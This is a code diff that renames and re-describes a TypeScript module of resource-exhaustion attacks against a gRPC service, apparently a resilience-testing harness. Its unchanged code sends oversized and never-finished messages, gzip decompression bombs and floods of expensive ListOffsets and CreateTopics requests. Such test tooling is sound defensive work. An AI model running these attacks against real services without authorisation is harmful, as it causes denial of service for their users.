@@ -5,7 +5,7 @@ import { listOffsetsRequest, methods } from "./methods.ts";
 import { emptyFields, field, integer } from "./protobuf.ts";
 import { frame, frameHead, openConnections, type RawCall } from "./raw-client.ts";
 
-// Single messages that are too large, too wide, never whole, or not what they seem.
+// Attacks with gRPC messages that are oversized, incomplete, or expensive for their size.
 
 const mebibyte = 1 << 20;
 
@@ -13,7 +13,7 @@ function emptyNames(name: string, bytes: number, what: string): Attack {
   return {
     name,
     what,
-    strike: (target) => {
+    run: (target) => {
       const paths = [{ path: methods.getMetadata, message: emptyFields(1, bytes / 2) }];
       return callEach(target, paths);
     },
@@ -22,8 +22,8 @@ function emptyNames(name: string, bytes: number, what: string): Attack {
 
 export const otherNames: Attack = {
   name: "other-names",
-  what: "seven other methods with 1 MiB of empty elements each",
-  strike: (target) => {
+  what: "seven other methods, each called with 1 MiB of empty elements",
+  run: (target) => {
     const paths = [
       methods.listOffsets,
       methods.createTopics,
@@ -41,53 +41,53 @@ export const otherNames: Attack = {
   },
 };
 
-/** All at once, each on a connection of its own. */
+/** Makes all calls concurrently, each on its own connection. */
 async function callEach(
   target: Target,
   calls: readonly { readonly path: string; readonly message: Buffer }[],
 ): Promise<string> {
   const connections = await openConnections(target.client, calls.length);
-  const answered = connections.map(async (connection, index) => {
+  const responded = connections.map(async (connection, index) => {
     const { path, message } = calls[index] as (typeof calls)[number];
     const call = connection.call(path);
     await Promise.race([call.send(message), sleep(leftMs(target))]);
     call.end();
     await Promise.race([call.ended, sleep(leftMs(target))]);
-    return `${path.split("/").at(-1)} ${call.status ?? "no answer"}`;
+    return `${path.split("/").at(-1)} ${call.status ?? "no response"}`;
   });
-  return (await Promise.all(answered)).join(", ");
+  return (await Promise.all(responded)).join(", ");
 }
 
-export const lookUpsByTime: Attack = {
-  name: "look-ups",
-  what: "requests of 9 kB with 150 look-ups of the largest timestamp",
+export const timestampLookups: Attack = {
+  name: "timestamp-lookups",
+  what: "9 kB ListOffsets requests with 150 lookups of the largest timestamp",
   values: { count: 24, bytes: 8 * mebibyte },
-  strike: async (target) => {
+  run: async (target) => {
     const connections = await openConnections(target.client, 4);
     const partitions = Array.from(
       { length: 150 },
       (_, index) => target.partitions[index % target.partitions.length] ?? 0,
     );
     const message = listOffsetsRequest(target, partitions, -3);
-    let asked = 0;
+    let requested = 0;
     const pump = async (connection: (typeof connections)[number]): Promise<void> => {
       while (!isOver(target) && !connection.session.destroyed) {
         const call = connection.call(methods.listOffsets);
-        asked++;
+        requested++;
         await call.send(message);
         call.end();
         await Promise.race([call.ended, sleep(leftMs(target))]);
       }
     };
     await Promise.all(connections.map(pump));
-    return `${asked} requests`;
+    return `${requested} requests`;
   },
 };
 
 export const halfMessages: Attack = {
   name: "half-messages",
-  what: "50 messages of 60 MiB on one connection, of which the last byte never comes",
-  strike: async (target) => {
+  what: "one connection starts 50 messages of 60 MiB and never finishes them",
+  run: async (target) => {
     const [connection] = await openConnections(target.client, 1);
     if (connection === undefined) return "refused";
     const chunk = Buffer.alloc(mebibyte);
@@ -108,8 +108,8 @@ export const halfMessages: Attack = {
 
 export const gzipRequests: Attack = {
   name: "gzip",
-  what: "40 requests of 64 kB that inflate to 64 MiB",
-  strike: async (target) => {
+  what: "40 requests of 64 kB that decompress to 64 MiB",
+  run: async (target) => {
     const [connection] = await openConnections(target.client, 1);
     if (connection === undefined) return "refused";
     const message = frame(gzipSync(Buffer.alloc(64 * mebibyte - 1)), true);
@@ -125,13 +125,13 @@ export const gzipRequests: Attack = {
   },
 };
 
-export const wideRequests: Attack = {
-  name: "wide-requests",
-  what: "ten requests of 10,000 partitions: offsets asked for, and topics to be checked",
-  strike: (target) => {
+export const largeRequests: Attack = {
+  name: "large-requests",
+  what: "ten ListOffsets and validate-only CreateTopics requests for 10,000 partitions",
+  run: (target) => {
     const partitions = Array.from({ length: 10_000 }, (_, index) => index);
     const offsets = listOffsetsRequest(target, partitions, -1);
-    const topic = Buffer.concat([field(1, "wide"), integer(2, 10_000), integer(3, 3)]);
+    const topic = Buffer.concat([field(1, "large"), integer(2, 10_000), integer(3, 3)]);
     const topics = Buffer.concat([field(1, topic), integer(2, 1)]);
     const calls = Array.from({ length: 10 }, (_, index) =>
       index % 2 === 0
@@ -146,8 +146,8 @@ export const messageAttacks: readonly Attack[] = [
   emptyNames("names-60", 60 * mebibyte, "GetMetadata with 60 MiB of empty names"),
   emptyNames("names-1", mebibyte - 16, "GetMetadata with 1 MiB of empty names"),
   otherNames,
-  lookUpsByTime,
+  timestampLookups,
   halfMessages,
   gzipRequests,
-  wideRequests,
+  largeRequests,
 ];
